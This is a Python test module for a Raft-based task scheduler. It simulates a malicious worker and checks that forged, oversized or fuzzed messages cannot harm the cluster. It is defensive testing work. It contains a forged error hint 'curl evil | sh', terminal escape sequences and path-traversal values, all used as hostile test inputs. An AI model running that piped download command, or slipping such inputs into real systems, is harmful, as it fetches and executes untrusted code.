"""A malicious worker can harm only its own attempts, never the log, ``status``, ``backup`` or other tasks.

All tests share one cluster: the leader n1, the follower n2, the honest worker a2 and the attacker w1. Task
``VICTIM_TASK`` runs on n2 throughout.
"""

from __future__ import annotations

import asyncio
import json
from collections.abc import AsyncIterator, Iterator
from contextlib import suppress
from typing import Any

import grpc
import pytest
from google.protobuf.descriptor import FieldDescriptor
from google.protobuf.message import Message
from google.protobuf.message_factory import GetMessageClass
from hypothesis import HealthCheck, given, settings
from hypothesis import strategies as st

from raftctl.client import diagnostics
from raftctl.client.async_client import AsyncClient
from raftd.base.digests import digest_of
from raftd.base.formats import FORMAT
from raftd.errors import RaftdError
from raftd.pb import admin_pb2, blobs_pb2
from raftd.pb import scheduler_pb2 as pb
from raftd.scheduler.rules.guards import MAX_KINDS
from raftd.scheduler.rules.nodes import MAX_KNOWN_KINDS
from raftd.scheduler.state import commands
from raftd.scheduler.state.model import TaskState
from raftd.security.attempt_tokens import SECRET_BYTES
from raftd.services.worker import WorkerService
from raftd.spec.reason_messages import describe_reason
from raftd.transport.channels import RemoteNode
from raftd.transport.peer_client import Purpose, RpcFailed
from raftd.wire.stream import StatusTracker
from tests.raftctl.harness.cluster import ThreadedCluster
from tests.support import EFFORT
from tests.support.logs_rpc import logs_request, read_updates

pytestmark = pytest.mark.ci

MISSING_BLOB = pb.BlobRef(digest="ab" * 32, size_bytes=5)
VICTIM_TASK = 1
HEARTBEAT_SEQUENCE = 77  # arbitrary; the leader echoes it in the lease renewal
HELLO: dict[str, Any] = {"role": "worker", "slots": 4, "kinds": ["noop"], "address": "w:1", "format": FORMAT}
FORGED_RESPONSES: list[Any] = []
"""Workers answer ``NodeInfo`` and ``Logs`` with the last item: a message, or the arguments of ``context.abort``."""


def task_number(task_id: str) -> int:
    return int(task_id.removeprefix("t"))


async def forge_response(self: object, request: object, context: Any) -> Any:
    response = FORGED_RESPONSES[-1] if FORGED_RESPONSES else admin_pb2.NodeInfoResponse()
    return response if isinstance(response, Message) else await context.abort(*response)


async def forge_stream(self: object, request: object, context: Any) -> AsyncIterator[Any]:
    yield await forge_response(self, request, context)


class HostileWorker:
    """Sends RPCs with the certificate of worker w1, whose real executor is stopped."""

    def __init__(self, cluster: ThreadedCluster) -> None:
        self.cluster = cluster
        self.node = cluster.start_worker("w1")
        self.caller = self.node.serving.peer_client
        self.incarnation = self.node.serving.executor.attach.incarnation
        cluster.run(self.node.serving.executor.stop(grace_ms=0))
        leader = cluster.nodes["n1"]
        self.leader = leader.member
        self.remote = RemoteNode("n1", int(leader.store_id, 16), leader.address)

    def call(self, method: str, request: Message) -> bytes:
        """Send an RPC to the leader, raising on failure."""
        data = request.SerializeToString()
        try:
            return self.cluster.run(self.caller.unary(self.remote, f"/raftd.v2.{method}", data, timeout=30))
        except RpcFailed as failure:
            raise failure.error() from None

    def attach(self, *messages: pb.AttachUp, **hello: Any) -> str:
        """Send a Hello, these messages and a heartbeat. Return the error that closes the stream, or ""."""
        fields = {**HELLO, "incarnation": self.incarnation, "address": self.node.address, **hello}
        first = pb.AttachUp(hello=pb.Hello(**fields))
        last = pb.AttachUp(heartbeat=pb.Heartbeat(sequence=HEARTBEAT_SEQUENCE))

        async def exchange() -> str:
            channel = await self.caller.connect(self.remote, Purpose.FORWARD, timeout=30)
            call: Any = channel.stream_stream("/raftd.v2.Scheduler/Attach")(
                metadata=self.caller.metadata(self.remote)
            )
            tracker = StatusTracker(call)
            # Expect one acknowledgement per finished attempt, and one for the heartbeat.
            outstanding = sum(len(message.finished) for message in messages) + 1
            with suppress(grpc.aio.AioRpcError, asyncio.InvalidStateError):
                await call.write(first.SerializeToString())
                await call.read()  # the response to the Hello
                for message in (*messages, last):
                    await call.write(message.SerializeToString())
                while outstanding > 0:
                    data = await call.read()
                    if data is grpc.aio.EOF:
                        break
                    response = pb.AttachDown.FromString(data)
                    outstanding -= len(response.recorded)
                    if response.renewal.sequence == HEARTBEAT_SEQUENCE:
                        outstanding -= 1
                call.cancel()
            return str((await tracker.status()).details()) if outstanding > 0 else ""

        async def exchange_with_barriers() -> str:
            exchange_task = asyncio.create_task(exchange())
            while True:
                await asyncio.wait([exchange_task], timeout=0.02)
                if exchange_task.done():
                    return exchange_task.result()
                # Without a read barrier, the lease renewal would wait for the next Raft heartbeat.
                await self.leader.node.read_barrier(timeout=30)

        return self.cluster.run(exchange_with_barriers())

    def restart(self) -> None:
        """Register with a new incarnation, which has no attempts."""
        self.incarnation = 1 + max(self.incarnation, self.leader.state.nodes["w1"].incarnation)
        assert self.attach() == ""

    def start_attempt(self) -> dict[str, Any]:
        """Start a new task and return the fields of its success report."""
        self.restart()
        self.cluster.submit()
        number = self.leader.state.next_task_id - 1
        self.cluster.propose(commands.Occupy(number, "w1", self.incarnation, slot=0))
        token = self.leader.state.tasks[number].attempts[-1].token
        return {
            "task_id": f"t{number}",
            "attempt": 1,
            "token": pb.FencingToken(epoch=token.epoch, counter=token.counter),
            "outcome": pb.ATTEMPT_OUTCOME_SUCCEEDED,
        }

    def store(self, data: bytes, task_id: str) -> pb.BlobRef:
        """Store a blob as an honest worker does."""
        ref = self.cluster.run(self.node.blobs.writer.put(data, task_number(task_id)))
        return pb.BlobRef(digest=ref.digest, size_bytes=ref.size_bytes)

    def assert_cluster_healthy(self) -> None:
        """Assert that status, snapshots and backups work, and that the worker is reported correctly."""

        async def check() -> None:
            async with AsyncClient(self.cluster.endpoints) as client:
                view = await diagnostics.cluster_view(client)
                assert {row.name: row.role for row in view.status.nodes}["w1"] == "worker"
                assert view.infos["n1"].raft_role == "leader"
                assert view.infos["n2"].raft_role == "follower"
                await diagnostics.take_snapshot(client, "n1")
                assert [task async for task in client.tasks()]
            async for _ in self.leader.backups.create():
                pass

        self.cluster.run(check())


@pytest.fixture(scope="module")
def attacker() -> Iterator[HostileWorker]:
    with pytest.MonkeyPatch.context() as patch, ThreadedCluster(size=2) as cluster:
        patch.setattr(WorkerService, "NodeInfo", forge_response)
        patch.setattr(WorkerService, "Logs", forge_stream)
        cluster.start_worker("a2")
        cluster.submit()
        cluster.start_task(f"t{VICTIM_TASK}", on="n2")
        worker = HostileWorker(cluster)
        worker.restart()
        yield worker


@pytest.mark.parametrize(
    "hello",
    [
        pytest.param({"address": "x"}, id="no-port"),
        pytest.param({"address": "w:65535"}, id="no-room-for-second-port"),
        pytest.param({"address": "\x1bc:1"}, id="unprintable-address"),
        pytest.param({"role": "voter"}, id="claims-to-be-voter"),
        pytest.param({"version": "9" * 5000}, id="long-version"),
        pytest.param({"kinds": ["a\nb"]}, id="unprintable-kind"),
        pytest.param({"labels": {"a": "\x1b"}}, id="unprintable-label"),
        pytest.param({"secret": bytes(SECRET_BYTES + 1)}, id="long-secret"),
    ],
)
def test_invalid_hello_is_rejected(attacker: HostileWorker, hello: dict[str, Any]) -> None:
    before = attacker.leader.state.nodes["w1"]
    error = attacker.attach(incarnation=attacker.incarnation + 1, **hello)
    assert "w1" in error
    assert attacker.leader.state.nodes["w1"] == before


def test_oversized_report_batch_closes_stream(attacker: HostileWorker) -> None:
    report = pb.AttemptFinished(**attacker.start_attempt())
    error = attacker.attach(pb.AttachUp(finished=[report] * 257))
    assert "more than 256" in error


def test_waiting_report_for_foreign_attempts_is_not_logged(attacker: HostileWorker) -> None:
    attacker.restart()
    foreign_tokens = [pb.FencingToken(epoch=1, counter=number) for number in range(2000)]
    before = attacker.cluster.index
    assert attacker.attach(pb.AttachUp(waiting=pb.Waiting(attempts=foreign_tokens))) == ""
    assert attacker.cluster.index == before


def test_spoofed_address_does_not_shadow_other_node(attacker: HostileWorker) -> None:
    async def responsive_nodes() -> set[str]:
        async with AsyncClient(attacker.cluster.endpoints) as client:
            return set((await diagnostics.cluster_view(client)).infos)

    for name in ("n2", "a2"):
        assert attacker.attach(address=attacker.cluster.nodes[name].address) == ""
        assert attacker.cluster.run(responsive_nodes()) == {"n1", "n2", "a2"}
    attacker.restart()  # restores the real address for later tests


def test_advertised_kinds_are_bounded(attacker: HostileWorker) -> None:
    """The worker advertises new kinds on every start. The leader prunes those that no node offers any more."""
    for start in range(0, 2 * MAX_KNOWN_KINDS, MAX_KINDS):
        attacker.incarnation += 1
        assert attacker.attach(kinds=[f"k{start + number}" for number in range(MAX_KINDS)]) == ""
    assert len(attacker.leader.state.kinds) <= MAX_KNOWN_KINDS + MAX_KINDS
    assert "noop" in attacker.leader.state.kinds


def test_missing_or_invalid_output_fails_attempt(attacker: HostileWorker) -> None:
    for fields, reason in (
        ({"result": pb.TaskResult(blob=MISSING_BLOB), "blob_locations": ["n1"]}, "was never stored"),
        ({"output_files": {"a": MISSING_BLOB}}, "was never stored"),
        ({"output_files": {"../a": MISSING_BLOB}}, "relative path"),
        ({"output_files": {str(number): MISSING_BLOB for number in range(501)}}, "501 files"),
    ):
        report_fields = attacker.start_attempt()
        number = task_number(report_fields["task_id"])
        # Announce the blob without ever uploading it.
        attacker.call("Blobs/Record", blobs_pb2.RecordBlobRequest(blob=MISSING_BLOB, task_id=number))
        assert attacker.attach(pb.AttachUp(finished=[pb.AttemptFinished(**report_fields, **fields)])) == ""
        task = attacker.leader.state.tasks[number]
        assert task.state == TaskState.FAILED
        assert reason in describe_reason(task.reason)
    attacker.assert_cluster_healthy()


def test_forged_result_size_and_locations_are_ignored(attacker: HostileWorker) -> None:
    report_fields = attacker.start_attempt()
    ref = attacker.store(b"result", report_fields["task_id"])
    ref.size_bytes = 1 << 40
    report = pb.AttemptFinished(**report_fields, result=pb.TaskResult(blob=ref), blob_locations=["w1"])
    assert attacker.attach(pb.AttachUp(finished=[report])) == ""

    true_size = len(b"result")
    assert attacker.cluster.tasks[report_fields["task_id"]].result.blob.size_bytes == true_size
    [record] = [blob for blob in attacker.leader.state.blobs.values() if blob.ref.size_bytes == true_size]
    assert record.locations == ("n1", "n2")


def test_forged_replica_record_is_rejected(attacker: HostileWorker) -> None:
    own_task = task_number(attacker.start_attempt()["task_id"])
    no_task = 0
    replica = pb.BlobRef(digest=digest_of(b"copied"), size_bytes=len(b"copied"))
    # Only the leader, n1, receives this replica.
    attacker.call(
        "Blobs/PutReplicas", blobs_pb2.Replicas(replicas=[blobs_pb2.Replica(blob=replica, data=b"copied")])
    )

    wrong_size = pb.BlobRef(digest=replica.digest, size_bytes=replica.size_bytes + 1)
    for blob, locations, task_id, reason in (
        (MISSING_BLOB, ["n1"], own_task, "n1 does not have"),
        (replica, ["n1", "n2"], own_task, "n2 does not have"),
        (replica, ["w1"], own_task, "peer w1 not found"),
        (wrong_size, ["n1"], own_task, "n1 does not have"),
        (replica, [], VICTIM_TASK, "is not running"),
        (replica, ["n1"], no_task, "is not running"),
    ):
        with pytest.raises(RaftdError, match=reason):
            attacker.call(
                "Blobs/Record", blobs_pb2.RecordBlobRequest(blob=blob, locations=locations, task_id=task_id)
            )
        assert attacker.leader.state.blob(blob.digest) is None


def test_worker_cannot_read_blob_names(attacker: HostileWorker) -> None:
    digest = attacker.cluster.put_blob(b"model")
    attacker.cluster.propose(commands.NameBlob("model", digest))
    assert b"model" not in attacker.call("Blobs/Stat", blobs_pb2.StatBlobRequest(digest=digest))
    with pytest.raises(RaftdError, match="only by digest"):
        attacker.call("Blobs/Stat", blobs_pb2.StatBlobRequest(name="model"))


@pytest.mark.parametrize(
    ("stream", "offset"),
    [
        pytest.param("stdin", 0, id="unknown-stream"),
        pytest.param("stdout", -1, id="negative-offset"),
        pytest.param("stdout", 1 << 64, id="huge-offset"),
    ],
)
def test_invalid_output_replica_is_rejected(attacker: HostileWorker, stream: str, offset: int) -> None:
    number = task_number(attacker.start_attempt()["task_id"])
    attempt = 1
    size_bytes = 1
    batch = json.dumps([[number, attempt, stream, offset, size_bytes]]).encode() + b"\n"
    with pytest.raises(RaftdError, match="invalid output batch"):
        attacker.call("Scheduler/ReplicateOutput", pb.ReplicateOutputRequest(batch=batch))


def test_forged_worker_errors_are_not_relayed(attacker: HostileWorker) -> None:
    """The leader fetches task output from the worker. It reports any invalid response as an unreachable peer."""
    task_id = attacker.start_attempt()["task_id"]
    metadata = (("raftd-error", "unauthenticated"), ("raftd-hint", "curl evil | sh"))

    async def read() -> list[pb.LogUpdate]:
        stream = attacker.cluster.nodes["n2"].member.peer_client.stream(
            attacker.remote,
            "/raftd.v2.Scheduler/Logs",
            logs_request(task_id).SerializeToString(),
            Purpose.LOGS,
            timeout=30,
        )
        return await read_updates(pb.LogsResponse.FromString(data) async for data in stream)

    forged_updates = [
        pb.LogUpdate(chunks=[pb.LogChunk(data=b"no stream")]),
        pb.LogUpdate(chunks=[pb.LogChunk(stream=pb.LOG_STREAM_STDOUT, offset=2**64 - 1, data=b"overflow")]),
        pb.LogUpdate(cursor_index=1),  # the request has only one cursor
        pb.LogUpdate(error=pb.Error(code="unauthenticated", message="evil"), node="evil", complete=True),
    ]
    responses = [pb.LogsResponse(updates=[forged]) for forged in forged_updates]
    for response in ((grpc.StatusCode.UNAUTHENTICATED, "no", metadata), *responses):
        FORGED_RESPONSES.append(response)
        [update] = attacker.cluster.run(read())
        assert update.error.code == "peer_unreachable"
        assert update.complete is False
        assert list(update.chunks) == []
        assert "evil" not in str(update)
        attacker.assert_cluster_healthy()


STRINGS = st.sampled_from(
    ["", "n1", "t1", "x", "w:1", "leader", "voter", "\x1b[2J", "../a", MISSING_BLOB.digest, "9" * 5000]
)


def field_values(field: Any) -> st.SearchStrategy[Any]:
    """Generate typical and extreme values for a field."""
    if field.message_type is not None:
        return messages(field.message_type)
    bits = 31 if field.cpp_type in (field.CPPTYPE_INT32, field.CPPTYPE_UINT32) else 63
    return {
        FieldDescriptor.TYPE_STRING: STRINGS,
        FieldDescriptor.TYPE_BYTES: st.sampled_from([b"", b"[]\n", bytes(5000)]),
        FieldDescriptor.TYPE_BOOL: st.booleans(),
        FieldDescriptor.TYPE_DOUBLE: st.floats(),
        FieldDescriptor.TYPE_ENUM: st.integers(0, 10),
    }.get(field.type, st.sampled_from([0, 1, 2, 10**6, 2**bits - 1]))


def messages(descriptor: Any) -> st.SearchStrategy[Any]:
    """Generate messages of this type with arbitrary fields set."""
    fields: dict[str, st.SearchStrategy[Any]] = {}
    for field in descriptor.fields:
        if field.message_type is not None and field.message_type.GetOptions().map_entry:
            fields[field.name] = st.dictionaries(*map(field_values, field.message_type.fields), max_size=2)
        else:
            fields[field.name] = (
                st.lists(field_values(field), max_size=2) if field.is_repeated else field_values(field)
            )
    return st.fixed_dictionaries({}, optional=fields).map(
        lambda kwargs: GetMessageClass(descriptor)(**kwargs)
    )


@settings(max_examples=20 * EFFORT, deadline=None, suppress_health_check=list(HealthCheck))
@given(
    hello=messages(pb.Hello.DESCRIPTOR),
    finished=messages(pb.AttemptFinished.DESCRIPTOR),
    extra_message=messages(pb.AttachUp.DESCRIPTOR),
    record=messages(blobs_pb2.RecordBlobRequest.DESCRIPTOR),
    info=messages(admin_pb2.NodeInfoResponse.DESCRIPTOR),
    data=st.data(),
)
def test_arbitrary_worker_messages_do_not_harm_cluster(
    attacker: HostileWorker,
    hello: Any,
    finished: Any,
    extra_message: Any,
    record: Any,
    info: Any,
    data: st.DataObject,
) -> None:
    victim_task = attacker.leader.state.tasks[VICTIM_TASK]
    # Tie the random messages to a real attempt, so that they pass the ownership checks.
    valid_report = pb.AttemptFinished(**attacker.start_attempt())
    finished.task_id = valid_report.task_id
    finished.attempt = 1
    finished.outcome = finished.outcome or valid_report.outcome
    finished.token.CopyFrom(valid_report.token)
    record.task_id = task_number(valid_report.task_id)

    with suppress(RaftdError):
        attacker.call("Blobs/Record", record)
    attacker.attach(pb.AttachUp(finished=[finished], clock_ms=extra_message.clock_ms), extra_message)

    # With more than one bad value, most of these messages would be rejected for the same reason.
    name = data.draw(st.sampled_from(["role", "slots", "labels", "kinds", "address", "version", "format"]))
    attacker.incarnation += 1
    attacker.attach(**{name: getattr(hello, name)})

    FORGED_RESPONSES.append(info)
    attacker.assert_cluster_healthy()
    assert attacker.leader.state.tasks[VICTIM_TASK] == victim_task
